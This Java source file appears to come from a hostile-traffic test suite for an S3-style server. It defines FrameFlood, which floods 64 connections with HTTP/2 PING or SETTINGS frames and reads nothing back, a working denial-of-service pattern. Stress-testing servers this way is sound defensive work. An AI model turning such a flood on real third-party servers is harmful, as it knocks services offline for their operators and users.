package dev.anvil.hostile;

import java.io.ByteArrayOutputStream;
import java.io.IOException;
import java.time.Duration;
import java.util.ArrayList;
import java.util.List;
import java.util.SplittableRandom;
import java.util.concurrent.ExecutorService;
import java.util.concurrent.Executors;

/** Sends pings or settings of HTTP/2 as fast as the ports take them, and reads nothing. */
record FrameFlood(Target target) implements Attack {
    private static final int CONNECTIONS = 64;
    private static final int FRAMES = 1_000;

    /** The suite closes connections that leave too much unread. The next round replaces them. */
    private static final Duration ROUND = Duration.ofSeconds(1);

    @Override
    public void round(SplittableRandom random, Deadline deadline) throws IOException {
        List<RawConnection> connections = new ArrayList<>();
        try (ExecutorService senders = Executors.newVirtualThreadPerTaskExecutor()) {
            try {
                while (connections.size() < CONNECTIONS && !deadline.hasPassed()) {
                    RawConnection connection = new RawConnection(target.s3Port(connections.size()));
                    connections.add(connection);
                    byte[] frames = frames(random.nextBoolean());
                    senders.execute(() -> flood(connection, frames));
                }
                deadline.pause(ROUND);
            } finally {
                for (RawConnection connection : connections) {
                    connection.close();
                }
            }
        }
    }

    private static byte[] frames(boolean pings) throws IOException {
        ByteArrayOutputStream out = new ByteArrayOutputStream();
        for (int i = 0; i < FRAMES; i++) {
            Http2Frames.frame(out, pings ? Http2Frames.PING : Http2Frames.SETTINGS, 0, 0, new byte[pings ? 8 : 0]);
        }
        return out.toByteArray();
    }

    private static void flood(RawConnection connection, byte[] frames) {
        try {
            connection.send(Http2Frames.PREFACE_AND_SETTINGS);
            while (true) {
                connection.send(frames);
            }
        } catch (IOException _) {
            // The suite or the end of the round has closed the connection.
        }
    }
}
